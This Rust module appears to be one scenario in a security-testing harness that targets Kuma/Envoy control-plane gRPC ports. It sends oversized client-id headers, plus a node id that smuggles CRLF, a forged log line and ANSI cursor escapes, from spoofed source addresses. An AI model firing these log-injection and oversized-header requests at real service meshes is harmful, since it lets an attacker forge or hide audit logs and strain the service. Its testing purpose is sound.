//! Sends client names that are very long or that contain a forged log line.

use prost::Message as _;
use torii_proto::envoy::config::core::v3::Node;
use torii_proto::envoy::service::discovery::v3::DeltaDiscoveryRequest;

use super::{FORGED_LOG_LINE, HeldConnections};
use crate::raw_client::{full_body, grpc_frame};
use crate::targets::Targets;

/// A length that still fits in HTTP/2 request headers.
const CLIENT_ID_BYTES: usize = 7000;

pub(super) async fn run(targets: &Targets, count: usize) -> HeldConnections {
    let node = DeltaDiscoveryRequest {
        node: Some(Node {
            id: format!("default.x\r\n{FORGED_LOG_LINE}\n\u{1b}[2K\u{1b}[1A{FORGED_LOG_LINE}"),
            ..Node::default()
        }),
        ..DeltaDiscoveryRequest::default()
    };
    let node = node.encode_to_vec();
    let mut connections = [None, None];
    for number in 0..count {
        let port_index = number % 2;
        let port =
            [&targets.kds, &targets.xds][port_index].with_source(targets.attacker_address(number));
        if connections[port_index].is_none() {
            connections[port_index] = port.connect().await.ok();
        }
        let Some(connection) = &connections[port_index] else {
            continue;
        };
        let request = match port_index {
            0 => connection
                .grpc_request("/kuma.mesh.v1alpha1.GlobalKDSService/HealthCheck")
                .header("client-id", "z".repeat(CLIENT_ID_BYTES))
                .body(full_body(grpc_frame(&[], 0))),
            _ => connection
                .grpc_request("/envoy.service.discovery.v3.AggregatedDiscoveryService/DeltaAggregatedResources")
                .body(full_body(grpc_frame(&node, node.len()))),
        };
        if connection.round_trip(request.unwrap()).await.is_err() {
            // The server closed the connection, so reconnect.
            connections[port_index] = None;
        }
    }
    HeldConnections::default()
}
